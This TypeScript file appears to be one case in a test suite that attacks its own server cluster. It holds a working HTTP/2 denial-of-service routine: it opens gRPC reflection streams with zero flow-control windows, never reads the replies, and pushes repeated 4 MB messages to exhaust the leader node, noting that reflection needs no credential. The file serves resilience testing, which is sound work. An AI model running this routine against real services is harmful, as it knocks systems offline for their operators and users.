import { once } from 'node:events'
import { connect } from 'node:http2'
import { setTimeout as sleep } from 'node:timers/promises'
import type { Attack } from '../attack.js'
import { whole } from '../raw-http2.js'
import { LIST_SERVICES, REFLECTION_PATH } from '../reflection.js'

const CONNECTIONS = 4
const STREAMS = 3
const ROUNDS = 3
/** Two million empty fields. */
const LARGE = whole(Buffer.alloc(4_000_000, Buffer.from([0x2a, 0])))

/** The refusal of a message can't be sent while a reply waits. Reflection needs no credential. */
export const attack: Attack = {
  summary: `${CONNECTIONS * STREAMS} streams of reflection that read no reply, and then send messages of 4 MB`,
  run: async (cluster) => {
    const address = cluster.clientAddress((await cluster.leader()).id)
    const clients = Array.from({ length: CONNECTIONS }, () =>
      connect(`http://${address}`, { settings: { initialWindowSize: 0 }, maxSessionMemory: 1_000 }),
    )
    await Promise.all(
      clients.map((client) =>
        once(
          client.on('error', () => undefined),
          'localSettings',
        ),
      ),
    )
    const headers = { ':method': 'POST', ':path': REFLECTION_PATH, 'content-type': 'application/grpc' }
    const streams = clients.flatMap((client) =>
      Array.from({ length: STREAMS }, () => client.request(headers)),
    )
    for (const stream of streams) stream.on('error', () => undefined).write(LIST_SERVICES)
    for (let round = 0; round < ROUNDS; round++) {
      await sleep(500)
      for (const stream of streams) stream.write(LARGE.subarray(0, -1))
      await sleep(2_500)
      for (const stream of streams) stream.write(LARGE.subarray(-1))
    }
    await sleep(1_000)
    for (const client of clients) client.destroy()
    return {}
  },
}
